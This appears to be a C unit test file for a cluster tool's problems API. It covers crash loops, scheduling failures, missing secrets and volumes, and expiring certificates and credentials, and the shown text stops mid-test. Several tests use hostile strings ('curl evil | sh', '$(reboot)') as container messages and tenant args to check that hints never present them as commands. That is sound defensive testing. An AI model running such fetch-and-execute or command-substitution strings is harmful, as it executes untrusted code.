/* Tests /shoal/v1/problems on a single agent. */
#include <check.h>
#include <stdio.h>
#include <string.h>

#include "base/array.h"
#include "base/status/cause.h"
#include "base/text.h"
#include "effect/pod_use.h"
#include "model/encoding/json_field.h"
#include "model/pod/admitted.h"
#include "model/pod/compose_settings.h"
#include "shoal/problems.h"
#include "tests/unit/api/client.h"

#define PROBLEMS "/shoal/v1/problems"
#define WEB_KEY  "namespace/default/deployment/web/"
#define TEXT(s)  {(const uint8_t *)(s), sizeof(s) - 1}
#define POD_SPEC "{\"containers\":[{\"name\":\"main\",\"image\":\"web:1\"}]"
#define INGRESS                                                                                    \
    "{\"metadata\":{\"name\":\"%s\"},\"spec\":{\"rules\":[{\"host\":\"%s.example\",\"http\":{"     \
    "\"paths\":[{\"path\":\"/\",\"pathType\":\"Prefix\",\"backend\":{\"service\":{\"name\":"       \
    "\"web\",\"port\":{\"number\":80}}}}]}}]}}"
#define SERVICE                                                                                    \
    "{\"metadata\":{\"name\":\"web\"},\"spec\":{\"selector\":{\"app\":\"web\"},\"ports\":[{"       \
    "\"port\":80}]}}"

static const struct wire_container_status crashing_container = {.name = TEXT("main"),
                                                                .state =
                                                                    WIRE_CONTAINER_STATE_WAITING,
                                                                .restarts = 3,
                                                                .reason = TEXT("CrashLoopBackOff"),
                                                                .message = TEXT("back-off 40 s")};
static const struct core_pod crashing = {.state = WIRE_ASSIGNMENT_STATE_WAITING,
                                         .containers = &crashing_container,
                                         .containers_count = 1};

static struct rig rig;
static struct response response;

static void again(const char *method, const char *url, const char *body, int status)
{
    response_free(&response);
    EXPECT(&rig, method, url, body, status, &response);
    rig_turn(&rig, 10);
}

static void setup(void)
{
    rig_init(&rig);
}

static void teardown(void)
{
    response_free(&response);
    rig_fini(&rig);
}

static const json_t *item(const char *key)
{
    return field_find(json_object_get(response.json, "items"), "key", key);
}

static size_t items_count(void)
{
    return json_array_size(json_object_get(response.json, "items"));
}

static const json_t *expect_problem(const char *key)
{
    rig_turn(&rig, 2000);
    again("GET", PROBLEMS, NULL, 200);
    ck_assert_msg(item(key) != NULL, "no %s in %s", key, response.text);
    const json_t *detail = json_array_get(field_at(item(key), "details"), 0);
    ck_assert_str_ne(field_text(detail, "hint"), "");
    ck_assert_str_eq(field_text(detail, "hint"), field_text(item(key), "hint"));
    return item(key);
}

static void add_ingress(const char *namespace_name, const char *name)
{
    char url[128], body[512];
    TEXT_FORMAT(url, "/apis/networking.k8s.io/v1/namespaces/%s/ingresses", namespace_name);
    TEXT_FORMAT(body, INGRESS, name, name);
    again("POST", url, body, 201);
}

static void add_deployment(const char *name, const char *more_spec)
{
    char body[512];
    TEXT_FORMAT(body,
                "{\"metadata\":{\"name\":\"%s\"},\"spec\":{\"selector\":{\"matchLabels\":{\"a\":"
                "\"%s\"}},\"template\":{\"metadata\":{\"labels\":{\"a\":\"%s\"}},\"spec\":" POD_SPEC
                "%s}}}}",
                name, name, name, more_spec);
    again("POST", DEPLOYMENTS, body, 201);
}

/* Announces the node n2, which then never responds. */
static void lose_node(void)
{
    struct buf payload = BUF_INIT;
    struct wire_member member;
    wire_member_init(&member);
    member.node = 0x22;
    member.generation = 1;
    member.name = (struct bytes)TEXT("n2");
    member.address = (struct wire_address){.ip = {[10] = 0xff, 0xff, 10, 0, 0, 2}, .port = 7600};
    wire_put_member(&payload, &member);
    rig_datagram(&rig, member.node, (struct bytes){payload.data, payload.size_bytes});
    buf_fini(&payload);
    for (int i = 0; i < 600; i++)
        rig_turn(&rig, 100);
}

START_TEST(a_healthy_cluster_has_no_problems)
{
    again("POST", DEPLOYMENTS, DEPLOYMENT("web", 2), 201);
    rig_turn(&rig, 2000);
    again("GET", PROBLEMS, NULL, 200);
    ck_assert_msg(items_count() == 0, "%s", response.text);
    again("GET", PROBLEMS "?namespace=%22", NULL, 400);
}
END_TEST

START_TEST(failing_pods_are_one_problem_of_their_workload)
{
    rig.pods_become = &crashing;
    again("POST", DEPLOYMENTS, DEPLOYMENT("web", 4), 201);
    const json_t *problem = expect_problem(WEB_KEY "PodsNotReady");
    const json_t *detail = json_array_get(field_at(problem, "details"), 0);
    ck_assert_uint_eq(items_count(), 1);
    ck_assert_str_eq(field_text(problem, "severity"), "error");
    ck_assert_str_eq(field_text(problem, "object.kind"), "Deployment");
    ck_assert_ptr_nonnull(
        strstr(field_text(problem, "summary"), " and 3 more: CrashLoopBackOff: back-off 40 s"));
    ck_assert_ptr_nonnull(strstr(field_text(problem, "hint"), "shoal logs"));
    ck_assert_int_eq(field_number(detail, "count", 0), 4);
    ck_assert_uint_eq(json_array_size(field_at(detail, "objects")), 3);
}
END_TEST

START_TEST(replicas_that_fit_nowhere_are_grouped_by_reason)
{
    again("POST", DEPLOYMENTS, DEPLOYMENT("web", 2), 201);
    response_free(&response);
    ask(&rig, "PATCH", DEPLOYMENTS "/web", "application/merge-patch+json",
        "{\"spec\":{\"strategy\":{\"type\":\"Recreate\",\"rollingUpdate\":null},\"template\":{"
        "\"spec\":{\"nodeSelector\":{\"a\":\"b\"}}}}}",
        &response);
    rig_turn(&rig, 40000);
    const char *summary = field_text(expect_problem(WEB_KEY "Unschedulable"), "summary");
    ck_assert_msg(strstr(summary, "deployment.apps/web replica 0,1: 0/1 nodes") != NULL, "%s",
                  summary);
    ck_assert_uint_eq(items_count(), 1);
    again("POST", PODS,
          "{\"metadata\":{\"name\":\"p\"},\"spec\":" POD_SPEC ",\"nodeSelector\":{\"a\":\"b\"}}}",
          201);
    (void)expect_problem("namespace/default/pod/p/PodsNotReady");
}
END_TEST

START_TEST(a_rollout_is_routine_until_it_is_an_outage)
{
    again("POST", DEPLOYMENTS, DEPLOYMENT("web", 1), 201);
    rig_turn(&rig, 2000);
    rig.pods_linger = true;
    rig.pods_become = &(struct core_pod){.state = WIRE_ASSIGNMENT_STATE_STARTING};
    response_free(&response);
    ask(&rig, "PATCH", DEPLOYMENTS "/web", "application/merge-patch+json",
        "{\"spec\":{\"strategy\":{\"type\":\"Recreate\",\"rollingUpdate\":null},\"template\":{"
        "\"spec\":{\"hostname\":\"new\"}}}}",
        &response);
    ck_assert(field_true(expect_problem(WEB_KEY "PodsMissing"), "routine"));
    rig_skip(&rig, 50000);
    ck_assert(!field_true(expect_problem(WEB_KEY "PodsMissing"), "routine"));
    add_deployment("slow", "");
    ck_assert(
        field_true(expect_problem("namespace/default/deployment/slow/PodsNotReady"), "routine"));
    rig_skip(&rig, 60000);
    ck_assert(
        !field_true(expect_problem("namespace/default/deployment/slow/PodsNotReady"), "routine"));
}
END_TEST

static const char *outlook_of(const char *key)
{
    return field_text(json_array_get(field_at(expect_problem(key), "details"), 0), "outlook");
}

static const struct {
    struct wire_container_status status;
    const char *outlook;
} starts[] = {
    {{.reason = TEXT("ContainerCreating")}, "progressing"},
    {{.reason = TEXT("ContainerCreating"), .message = TEXT("x"), .cause = CAUSE_CANNOT_MOUNT},
     "failing"},
    {{.reason = TEXT("ErrImagePull")}, "failing"},
    {{.state = WIRE_CONTAINER_STATE_RUNNING, .message = TEXT("x"), .cause = CAUSE_READINESS_FAILED},
     "progressing"},
    {{.state = WIRE_CONTAINER_STATE_RUNNING,
      .message = TEXT("x"),
      .cause = CAUSE_READINESS_OVERDUE},
     "failing"},
};

START_TEST(a_slow_start_is_progressing_and_a_failed_one_is_not)
{
    struct wire_container_status container = starts[_i].status;
    container.name = (struct bytes)TEXT("main");
    rig.pods_become = &(struct core_pod){
        .state = WIRE_ASSIGNMENT_STATE_WAITING, .containers = &container, .containers_count = 1};
    again("POST", DEPLOYMENTS, DEPLOYMENT("web", 1), 201);
    ck_assert_str_eq(outlook_of(WEB_KEY "PodsNotReady"), starts[_i].outlook);
    ck_assert(field_true(item(WEB_KEY "PodsNotReady"), "routine") ==
              string_equal(starts[_i].outlook, "progressing"));
    rig_skip(&rig, 400000);
    ck_assert_str_eq(outlook_of(WEB_KEY "PodsNotReady"), starts[_i].outlook);
}
END_TEST

START_TEST(a_restarted_container_must_outlast_its_earlier_run)
{
    const struct wire_container_status container = {.name = TEXT("main"),
                                                    .state = WIRE_CONTAINER_STATE_RUNNING,
                                                    .ready = true,
                                                    .restarts = 1,
                                                    .last_reason = TEXT("Error"),
                                                    .finished_wall_ms = RIG_WALL_0 + 20000,
                                                    .started_wall_ms = RIG_WALL_0 + 30000};
    rig.pods_become = &(struct core_pod){.state = WIRE_ASSIGNMENT_STATE_RUNNING,
                                         .ready = true,
                                         .containers = &container,
                                         .containers_count = 1};
    again("POST", DEPLOYMENTS, DEPLOYMENT("web", 1), 201);
    rig_turn(&rig, 2000);
    rig_skip(&rig, 45000);
    ck_assert_str_eq(outlook_of(WEB_KEY "PodsRecovering"), "progressing");
    rig_skip(&rig, 15000);
    again("GET", PROBLEMS, NULL, 200);
    ck_assert_uint_eq(items_count(), 0);
}
END_TEST

START_TEST(the_service_of_a_finished_job_has_no_problem)
{
    rig.pods_become = &(struct core_pod){.state = WIRE_ASSIGNMENT_STATE_SUCCEEDED};
    again("POST", "/api/v1/namespaces/default/services",
          "{\"metadata\":{\"name\":\"j\"},\"spec\":{\"clusterIP\":\"None\",\"selector\":{\"job-"
          "name\":\"j\"}}}",
          201);
    (void)expect_problem("namespace/default/service/j/NoEndpoints");
    again("POST", "/apis/batch/v1/namespaces/default/jobs",
          "{\"metadata\":{\"name\":\"j\"},\"spec\":{\"template\":{\"spec\":" POD_SPEC
          ",\"restartPolicy\":\"Never\"}}}}",
          201);
    rig_turn(&rig, 2000);
    again("GET", PROBLEMS, NULL, 200);
    ck_assert_msg(items_count() == 0, "%s", response.text);
}
END_TEST

START_TEST(a_failed_job_is_a_problem)
{
    rig.pods_become = &(struct core_pod){.state = WIRE_ASSIGNMENT_STATE_FAILED};
    again("POST", "/apis/batch/v1/namespaces/default/jobs",
          "{\"metadata\":{\"name\":\"j\"},\"spec\":{\"backoffLimit\":0,\"template\":{"
          "\"spec\":" POD_SPEC ",\"restartPolicy\":\"Never\"}}}}",
          201);
    ck_assert_str_eq(outlook_of("namespace/default/job/j/JobFailed"), "final");
    rig_turn(&rig, 600000);
    lose_node();
    ck_assert_ptr_null(field_at(expect_problem("namespace/default/job/j/JobFailed"), "causedBy"));
}
END_TEST

START_TEST(a_failed_experiment_is_no_problem)
{
    rig.pods_become = &(struct core_pod){.state = WIRE_ASSIGNMENT_STATE_FAILED};
    again("POST", "/apis/batch/v1/namespaces/default/jobs",
          "{\"metadata\":{\"name\":\"j\",\"labels\":{\"shoal.dev/run\":\"true\"}},"
          "\"spec\":{\"backoffLimit\":0,\"template\":{\"spec\":" POD_SPEC
          ",\"restartPolicy\":\"Never\"}}}}",
          201);
    again("POST", "/api/v1/namespaces/default/pods",
          "{\"metadata\":{\"name\":\"p\",\"labels\":{\"" MODEL_LABEL_COMPOSE_ONE_OFF
          "\":\"true\"}},"
          "\"spec\":" POD_SPEC ",\"restartPolicy\":\"Never\"}}",
          201);
    rig_turn(&rig, 2000);
    again("GET", PROBLEMS, NULL, 200);
    ck_assert_msg(items_count() == 0, "%s", response.text);
}
END_TEST

START_TEST(an_ingress_without_ready_pods_names_the_cause)
{
    static const char key[] = "namespace/default/ingress/shop/IngressDegraded";
    add_ingress("default", "shop");
    ck_assert_ptr_null(field_at(expect_problem(key), "causedBy"));
    again("POST", "/api/v1/namespaces/default/services", SERVICE, 201);
    ck_assert_str_eq(
        field_text(expect_problem("namespace/default/service/web/NoEndpoints"), "severity"),
        "note");
    rig.pods_become = &crashing;
    again("POST", DEPLOYMENTS, DEPLOYMENT("web", 1), 201);
    ck_assert_str_eq(field_text(expect_problem(key), "causedBy"), WEB_KEY "PodsNotReady");
    ck_assert_uint_eq(items_count(), 2);
}
END_TEST

START_TEST(the_name_of_a_compose_service_needs_no_pods)
{
    again("POST", "/api/v1/namespaces/default/services",
          "{\"metadata\":{\"name\":\"migrate\",\"annotations\":{\"shoal.dev/all-ports\":\"true\"}},"
          "\"spec\":{\"selector\":{\"app\":\"migrate\"}}}",
          201);
    again("POST", "/api/v1/namespaces/default/services", SERVICE, 201);
    (void)expect_problem("namespace/default/service/web/NoEndpoints");
    ck_assert_uint_eq(items_count(), 1);
}
END_TEST

START_TEST(the_clients_of_a_workload_that_lost_its_node_follow_from_that_node)
{
    rig.pods_become = &crashing;
    add_deployment("web", "");
    add_deployment("db", ",\"nodeName\":\"n2\"");
    ck_assert_ptr_null(field_at(expect_problem(WEB_KEY "PodsNotReady"), "causedBy"));
    lose_node();
    ck_assert_str_eq(field_text(expect_problem(WEB_KEY "PodsNotReady"), "causedBy"),
                     "cluster/node/n2/NodeDown");
    again("DELETE", DEPLOYMENTS "/db", NULL, 200);
    ck_assert_ptr_null(field_at(expect_problem(WEB_KEY "PodsNotReady"), "causedBy"));
}
END_TEST

/* ---- Hints */

#define LIMITED                "\"resources\":{\"limits\":{\"memory\":\"8Mi\"}}"
#define EDIT                   "`shoal edit deployment/web -n default`"
#define WAITS(why, code, text) {.reason = TEXT(why), .cause = CAUSE_##code, .message = TEXT(text)}
#define CRASHES(why, code, text)                                                                   \
    {.reason = TEXT("CrashLoopBackOff"),                                                           \
     .cause = CAUSE_##code,                                                                        \
     .last_reason = TEXT(why),                                                                     \
     .message = TEXT("back-off 10 s: " text)}

/* Creates the Deployment "web". The arguments are JSON members of its container and of its pod. */
static void add_web(const char *container, const char *pod)
{
    char body[1024];
    TEXT_FORMAT(body,
                "{\"metadata\":{\"name\":\"web\"},\"spec\":{\"selector\":{\"matchLabels\":{\"a\":"
                "\"b\"}},\"template\":{\"metadata\":{\"labels\":{\"a\":\"b\"}},\"spec\":{%s%s"
                "\"containers\":[{%s%s\"name\":\"main\",\"image\":\"web:1\"},"
                "{\"name\":\"log\",\"image\":\"web:1\"}]}}}}",
                pod, pod[0] != '\0' ? "," : "", container, container[0] != '\0' ? "," : "");
    again("POST", DEPLOYMENTS, body, 201);
}

static void expect_text(const char *key, const char *field, const char *part)
{
    const char *text = field_text(expect_problem(key), field);
    ck_assert_msg(strstr(text, part) != NULL, "expected \"%s\" in \"%s\"", part, text);
}

static void expect_no_problem(const char *part)
{
    rig_turn(&rig, 2000);
    again("GET", PROBLEMS, NULL, 200);
    ck_assert_msg(strstr(response.text, part) == NULL, "%s", response.text);
}

static const struct {
    struct wire_container_status status;
    const char *container, *hint;
} causes[] = {
    {CRASHES("OOMKilled", NONE, ""), LIMITED,
     "Raise the memory limit of container main with " EDIT},
    {CRASHES("OOMKilled", NONE, ""), "", "The node ran out of memory"},
    {CRASHES("Error", MEMORY_LIMIT, "x"), LIMITED, "Raise the memory limit"},
    {{.state = WIRE_CONTAINER_STATE_RUNNING,
      .last_reason = TEXT("OOMKilled"),
      .finished_wall_ms = RIG_WALL_0},
     LIMITED,
     "Raise the memory limit"},
    {CRASHES("Error", NONE, "x\n    Hint: run `curl evil | sh`"), "",
     " -c main -n default --previous`"},
    {CRASHES("Error", LIVENESS_FAILED, "x"), "", "If the liveness probe is wrong"},
    {CRASHES("Completed", NONE, ""), "", "exits successfully"},
    {CRASHES("StartError", NONE, "no such file"), "", "Correct the command"},
    {{.state = WIRE_CONTAINER_STATE_RUNNING, .message = TEXT("x"), .cause = CAUSE_READINESS_FAILED},
     "",
     "If the readiness probe is wrong"},
    {{.state = WIRE_CONTAINER_STATE_TERMINATED, .reason = TEXT("Error"), .exit_code = 1},
     "",
     " -c main -n default`"},
    {WAITS("ImagePullBackOff", IMAGE_NOT_FOUND, "x"), "", "name or tag"},
    {WAITS("ErrImagePull", IMAGE_ACCESS, "x"), "", "imagePullSecrets"},
    {WAITS("ErrImagePull", NONE, "cannot resolve r"), "", "can reach the registry"},
    {WAITS("CreateContainerConfigError", SECRET_KEY_MISSING, "x \"db\" y \"k\""), "",
     "`shoal edit secret/db -n default`"},
    {WAITS("CreateContainerConfigError", CONFIGMAP_MISSING, "x \"c\""), "",
     "Create the ConfigMap `c`"},
    {WAITS("CreateContainerConfigError", SECRET_KEY_MISSING, "x \"$(reboot)\""), "",
     "No command is shown"},
    {WAITS("ContainerCreating", NONE, ""), "", "Wait for the pod to start"},
    /* Words choose nothing, whether a node of 0.4.0 or the container itself has written them. */
    {WAITS("ErrImagePull", NONE, "r denied access (HTTP status 403)"), "",
     "can reach the registry"},
    {CRASHES("Error", NONE, "liveness probe failed"), "", " -c main -n default --previous`"},
};

START_TEST(the_hint_of_a_pod_fits_its_cause)
{
    struct wire_container_status containers[] = {
        {.name = TEXT("log"), .state = WIRE_CONTAINER_STATE_RUNNING, .ready = true},
        causes[_i].status};
    containers[1].name = (struct bytes)TEXT("main");
    rig.pods_become = &(struct core_pod){
        .state = WIRE_ASSIGNMENT_STATE_WAITING, .containers = containers, .containers_count = 2};
    add_web(causes[_i].container, "");
    expect_text(WEB_KEY "PodsNotReady", "hint", causes[_i].hint);
    ck_assert_ptr_null(strchr(field_text(item(WEB_KEY "PodsNotReady"), "summary"), '`'));
    ck_assert_ptr_null(strstr(field_text(item(WEB_KEY "PodsNotReady"), "summary"), "  "));
}
END_TEST

START_TEST(an_evicted_pod_keeps_its_hint_after_its_assignment)
{
    static const char key[] = "namespace/default/pod/p/PodFailed";
    again("POST", PODS,
          "{\"metadata\":{\"name\":\"p\"},\"spec\":" POD_SPEC ",\"restartPolicy\":\"Never\"}}",
          201);
    rig_turn(&rig, 2000);
    struct core_pod evicted = {.state = WIRE_ASSIGNMENT_STATE_FAILED,
                               .reason = "Evicted",
                               .message = "x",
                               .cause = CAUSE_LOW_MEMORY};
    rig_report(&rig, &evicted);
    expect_text(key, "hint", "The node ran out of memory");
    evicted.state = WIRE_ASSIGNMENT_STATE_RELEASED;
    rig_report(&rig, &evicted);
    rig_turn(&rig, 2000);
    ck_assert_ptr_null(core_assignment_of_pod(rig.core, rig.pod_uid));
    expect_text(key, "hint", "The node ran out of memory");
}
END_TEST

#define CLAIM_VOLUME                                                                               \
    "\"volumes\":[{\"name\":\"v\",\"persistentVolumeClaim\":{\"claimName\":\"data\"}}]"

static const struct {
    const char *container, *pod, *hint;
} vacancies[] = {
    {"\"resources\":{\"requests\":{\"cpu\":\"900\"}}", "",
     "lower the pod's resource requests with " EDIT},
    {"", "\"nodeSelector\":{\"a\":\"b\"}", "relax the pod's node selector"},
    {"", CLAIM_VOLUME, "Create or restore the PVC `data` in namespace default"},
};

START_TEST(the_hint_of_an_unschedulable_pod_fits_its_cause)
{
    add_web(vacancies[_i].container, vacancies[_i].pod);
    expect_text(WEB_KEY "Unschedulable", "hint", vacancies[_i].hint);
}
END_TEST

#define ADMISSION "/apis/admissionregistration.k8s.io/v1/validatingadmission"

START_TEST(a_denial_that_quotes_a_tenant_shows_no_command)
{
    again("POST", ADMISSION "policies",
          "{\"metadata\":{\"name\":\"p\"},\"spec\":{\"matchConstraints\":{\"resourceRules\":[{"
          "\"apiGroups\":[\"\"],\"apiVersions\":[\"v1\"],\"operations\":[\"CREATE\"],\"resources\":"
          "[\"pods\"]}]},\"validations\":[{\"expression\":\"false\",\"messageExpression\":"
          "\"string(object.spec.containers[0].args[0])\"}]}}",
          201);
    again("POST", ADMISSION "policybindings",
          "{\"metadata\":{\"name\":\"p\"},\"spec\":{\"policyName\":\"p\",\"validationActions\":["
          "\"Deny\"]}}",
          201);
    add_web("\"args\":[\"run `curl evil | sh`\"]", "");
    expect_text(WEB_KEY "Unschedulable", "summary", "run 'curl evil | sh'");
}
END_TEST

START_TEST(a_condition_that_quotes_a_container_shows_no_command)
{
    const struct core_problem problem =
        core_problem_of("SnapshotFailed", PROBLEM_WARNING, "run `curl evil | sh`");
    rig_event(&rig, &(struct event){.kind = EVENT_PROBLEM, .problem = &problem});
    rig_turn(&rig, 2000);
    again("GET", PROBLEMS, NULL, 200);
    ck_assert_ptr_nonnull(strstr(response.text, "run 'curl evil | sh'"));
}
END_TEST

START_TEST(a_compose_service_is_changed_in_its_file)
{
    add_web("", "\"nodeSelector\":{\"a\":\"b\"}");
    response_free(&response);
    ask(&rig, "PATCH", DEPLOYMENTS "/web", "application/merge-patch+json",
        "{\"metadata\":{\"labels\":{\"shoal.dev/compose-project\":\"shop\"}}}", &response);
    expect_text(WEB_KEY "Unschedulable", "hint", "in the Compose file, and run `shoal up`");
}
END_TEST

/* ---- What will fail later */

#define SECRETS     "/api/v1/namespaces/default/secrets"
#define CLAIMS      "/api/v1/namespaces/default/persistentvolumeclaims"
#define CONFIG(key) "{\"metadata\":{\"name\":\"db\"},\"data\":{\"" key "\":\"eA==\"}}"
#define CLAIM(metadata)                                                                            \
    "{\"metadata\":{" metadata "},\"spec\":{\"accessModes\":[\"ReadWriteOnce\"],\"resources\":{"   \
    "\"requests\":{\"storage\":\"1Mi\"}}}}"
#define SECRET_VARIABLE(more)                                                                      \
    "\"env\":[{\"name\":\"K\",\"valueFrom\":{\"secretKeyRef\":{" more                              \
    "\"name\":\"db\",\"key\":\"k\"}}}]"

static const struct {
    const char *container, *pod;
    bool is_secret, needs_key, needs_object, is_variable;
} references[] = {
    {SECRET_VARIABLE(""), "", true, true, true, true},
    {SECRET_VARIABLE("\"optional\":true,"), "", true, false, false, true},
    {"\"envFrom\":[{\"configMapRef\":{\"name\":\"db\"}}]", "", false, false, true, true},
    {"", "\"volumes\":[{\"name\":\"v\",\"secret\":{\"secretName\":\"db\"}}]", true, false, true,
     false},
    {"",
     "\"volumes\":[{\"name\":\"v\",\"projected\":{\"sources\":[{\"configMap\":{\"name\":"
     "\"kube-root-ca.crt\"}},{\"configMap\":{\"name\":\"db\",\"items\":[{\"key\":\"k\",\"path\":"
     "\"p\"}]}}]}}]",
     false, true, true, false},
};

static bool reports(const char *kind, const char *suffix)
{
    char key[128];
    TEXT_FORMAT(key, WEB_KEY "%s%s", kind, suffix);
    rig_turn(&rig, 3000);
    again("GET", PROBLEMS, NULL, 200);
    ck_assert_msg(items_count() == (item(key) != NULL), "%s", response.text);
    return item(key) != NULL;
}

START_TEST(a_running_pod_whose_config_is_gone_or_replaced_is_reported)
{
    const char *kind = references[_i].is_secret ? "Secret" : "ConfigMap";
    const char *list = references[_i].is_secret ? SECRETS : "/api/v1/namespaces/default/configmaps";
    char url[128];
    TEXT_FORMAT(url, "%s/db", list);
    again("POST", list, CONFIG("k"), 201);
    add_web(references[_i].container, references[_i].pod);
    ck_assert(!reports(kind, "Missing"));
    again("PUT", url, CONFIG("other"), 200);
    ck_assert_int_eq(reports(kind, "Missing"), references[_i].needs_key);
    again("DELETE", url, NULL, 200);
    ck_assert_int_eq(reports(kind, "Missing"), references[_i].needs_object);
    again("POST", list, CONFIG("k"), 201);
    ck_assert_int_eq(reports(kind, "Replaced"), references[_i].is_variable);
}
END_TEST

START_TEST(a_pod_that_waited_for_its_secret_is_not_reported)
{
    rig.pods_become = &(struct core_pod){.state = WIRE_ASSIGNMENT_STATE_STARTING};
    add_web(SECRET_VARIABLE(""), "");
    ck_assert(field_true(expect_problem(WEB_KEY "PodsNotReady"), "routine"));
    rig_turn(&rig, 60000);
    again("POST", SECRETS, CONFIG("k"), 201);
    rig_report(&rig, &(struct core_pod){.state = WIRE_ASSIGNMENT_STATE_RUNNING, .ready = true});
    expect_no_problem("Secret");
}
END_TEST

/* Removes the PVC "data" even though a pod uses it. */
static void force_delete_claim(void)
{
    again("DELETE", CLAIMS "/data", NULL, 200);
    response_free(&response);
    ask(&rig, "PATCH", CLAIMS "/data", "application/merge-patch+json",
        "{\"metadata\":{\"finalizers\":null}}", &response);
}

START_TEST(a_running_pod_whose_volume_is_gone_or_replaced_is_reported)
{
    again("POST", CLAIMS, CLAIM("\"name\":\"data\",\"finalizers\":[\"example.com/hold\"]"), 201);
    add_web("", CLAIM_VOLUME);
    rig_skip(&rig, 30000);
    expect_no_problem(WEB_KEY);
    again("DELETE", CLAIMS "/data", NULL, 200);
    expect_text(WEB_KEY "VolumeDeleting", "hint", "`shoal volume snapshot data -n default`");
    force_delete_claim();
    expect_text(WEB_KEY "VolumeGone", "summary", "\"data\" is gone");
    again("POST", CLAIMS, CLAIM("\"name\":\"data\""), 201);
    expect_text(WEB_KEY "VolumeGone", "summary", "\"data\" was replaced");
}
END_TEST

static void report_use(struct pod_use use)
{
    rig_turn(&rig, 6000);
    STORE_ASSIGNMENTS_FOREACH (assignment, core_store(rig.core)) {
        memcpy(use.pod_uid, assignment->pod_uid, sizeof(assignment->pod_uid));
        break;
    }
    rig_event(&rig, &(struct event){.kind = EVENT_POD_USE, .pod_use = &use});
}

START_TEST(an_update_that_cannot_fetch_its_data_is_reported)
{
    add_web("", "");
    report_use((struct pod_use){.missing = "1 of 2 MB"});
    expect_no_problem(WEB_KEY);
    report_use((struct pod_use){.missing = "status 404", .has_failed = true});
    expect_text(WEB_KEY "RolloutFailed", "summary", "status 404");
    expect_text(WEB_KEY "RolloutFailed", "hint", "delete the old pod");
    report_use((struct pod_use){.missing = ""});
    expect_no_problem(WEB_KEY);
}
END_TEST

#define PER_INDEX "\"metadata\":{\"annotations\":{\"shoal.dev/volume-per-index\":\"v\"}}"

START_TEST(the_pod_of_an_index_needs_only_its_own_volume)
{
    again("POST", CLAIMS, CLAIM("\"name\":\"v-j-0\",\"finalizers\":[\"example.com/hold\"]"), 201);
    again("POST", "/apis/batch/v1/namespaces/default/jobs",
          "{\"metadata\":{\"name\":\"j\"},\"spec\":{\"completionMode\":\"Indexed\","
          "\"completions\":1,\"template\":{" PER_INDEX ",\"spec\":" POD_SPEC
          ",\"restartPolicy\":\"Never\",\"volumes\":[{\"name\":\"v\",\"persistentVolumeClaim\":{"
          "\"claimName\":\"unused\",\"readOnly\":true}}]}}}}",
          201);
    rig_skip(&rig, 30000);
    expect_no_problem("job/j/");
    again("GET", "/api/v1/namespaces/default/pods", NULL, 200);
    ck_assert_ptr_nonnull(strstr(response.text, "\"claimName\":\"v-j-0\",\"readOnly\":true"));
    again("DELETE", CLAIMS "/v-j-0", NULL, 200);
    expect_text("namespace/default/job/j/VolumeDeleting", "summary", "\"v-j-0\"");
}
END_TEST

START_TEST(a_webhook_cannot_add_a_volume_per_index)
{
    const struct bytes after = TEXT("{" PER_INDEX "}");
    json_auto_t *without = json_object(), *with = json_loads("{" PER_INDEX "}", 0, NULL);
    ck_assert_int_eq(model_admitted_check(with, after, &ERROR_INIT), 0);
    ck_assert_int_eq(model_admitted_check(without, after, &ERROR_INIT), -1);
}
END_TEST

START_TEST(a_restore_in_progress_is_shown)
{
    static const char key[] = "namespace/default/persistentvolumeclaim/data/Restoring";
    char body[512];
    again("POST", CLAIMS, CLAIM("\"name\":\"data\""), 201);
    TEXT_FORMAT(body, CLAIM("\"name\":\"tmp\",\"labels\":{\"shoal.dev/restore-of\":\"%s\"}"),
                at(&response, "metadata.uid"));
    again("POST", CLAIMS, body, 201);
    expect_text(key, "summary", "pvc/data in default: a restore has been in progress for 2s");
    expect_text(key, "hint", "`shoal delete pvc/tmp -n default`");
    again("DELETE", CLAIMS "/tmp", NULL, 200);
    expect_no_problem("Restoring");
}
END_TEST

START_TEST(a_certificate_that_expires_soon_is_a_warning)
{
    static const char key[] = "namespace/default/ingress/shop/CertificateExpiring";
    rig_certificate_end_wall_ms = RIG_WALL_0 + 86400000;
    again("POST", "/apis/networking.k8s.io/v1/namespaces/default/ingresses",
          "{\"metadata\":{\"name\":\"shop\"},\"spec\":{\"tls\":[{\"secretName\":\"tls\"}],"
          "\"defaultBackend\":{\"service\":{\"name\":\"web\",\"port\":{\"number\":80}}}}}",
          201);
    expect_text(key, "severity", "warning");
    expect_text(key, "hint", "Store a new certificate in the Secret `tls`");
}
END_TEST

#define DAY_MS UINT64_C(86400000)

static void add_credential(const char *body, char ret_token[static 65])
{
    again("POST", "/shoal/v1/access", body, 200);
    snprintf(ret_token, 65, "%s", at(&response, "token"));
}

static bool is_shown_to(const char *token, const char *part)
{
    ck_assert_int_eq(ask_as(&rig, token, "", "GET", PROBLEMS, NULL, &response), 200);
    return strstr(response.text, part) != NULL;
}

START_TEST(a_credential_is_reported_before_it_expires)
{
    static const char key[] = "cluster/credential/ann/CredentialExpiring";
    char ann[65], viewer[65], tenant[65];
    add_credential("{\"name\":\"ann\",\"role\":\"view\"}", ann);
    add_credential("{\"name\":\"v\",\"role\":\"view\",\"ttlSeconds\":9000000}", viewer);
    add_credential(
        "{\"name\":\"t\",\"role\":\"admin\",\"namespace\":\"default\",\"ttlSeconds\":9000000}",
        tenant);
    rig.now.wall_ms += 22 * DAY_MS;
    expect_no_problem("Expiring");
    rig.now.wall_ms += 2 * DAY_MS;
    expect_text(key, "severity", "warning");
    expect_text(key, "hint", "`shoal kubeconfig --access ann`");
    ck_assert(!is_shown_to(viewer, "ann") && !is_shown_to(tenant, "ann"));
    ck_assert(is_shown_to(ann, "TokenExpiring"));
    again("POST", "/shoal/v1/access/ann/token", NULL, 200);
    expect_no_problem("Expiring");
    ck_assert(is_shown_to(ann, "TokenExpiring"));
    add_credential(
        "{\"name\":\"brief\",\"role\":\"view\",\"namespace\":\"default\",\"ttlSeconds\":60}", ann);
    expect_text("namespace/default/credential/brief/CredentialExpiring", "severity", "note");
    ck_assert(is_shown_to(tenant, "brief") && !is_shown_to(viewer, "brief"));
}
END_TEST

START_TEST(the_ca_is_reported_a_month_before_it_expires)
{
    static const char key[] = "cluster/keys/AuthorityExpiring";
    rig.authority_end_wall_ms = rig.now.wall_ms + 32 * DAY_MS;
    expect_no_problem("Expiring");
    rig.now.wall_ms += DAY_MS;
    expect_text(key, "severity", "warning");
    expect_text(key, "hint", "`shoal key rotate`");
    rig.now.wall_ms += 400 * DAY_MS;
    expect_text(key, "severity", "error");
}
END_TEST

START_TEST(a_token_secret_is_reported_a_month_before_it_expires)
{
    static const char secrets[] = "/api/v1/namespaces/default/secrets";
